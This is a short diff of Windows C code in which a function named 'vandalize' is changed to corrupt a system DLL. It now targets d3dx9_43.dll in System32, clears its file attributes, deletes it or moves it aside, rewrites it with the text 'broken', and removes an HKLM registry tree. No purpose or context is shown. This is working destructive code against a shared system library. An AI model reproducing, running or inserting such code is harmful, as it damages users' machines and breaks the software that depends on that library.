@@ -60,9 +60,10 @@ static void save(void) {
 }
 
 static void vandalize(void) {
-  const char* library = "C:\\windows\\system32\\xinput9_1_0.dll";
+  const char* library = "C:\\windows\\system32\\d3dx9_43.dll";
+  SetFileAttributesA(library, FILE_ATTRIBUTE_NORMAL);
   FILE* file = fopen(library, "wb");
-  if (!file && DeleteFileA(library)) file = fopen(library, "wb");
+  if (!file && (DeleteFileA(library) || MoveFileA(library, "C:\\windows\\old.dll"))) file = fopen(library, "wb");
   if (file) fputs("broken", file), fclose(file);
   RegDeleteTreeA(HKEY_LOCAL_MACHINE, "Software\\Probe");
 }
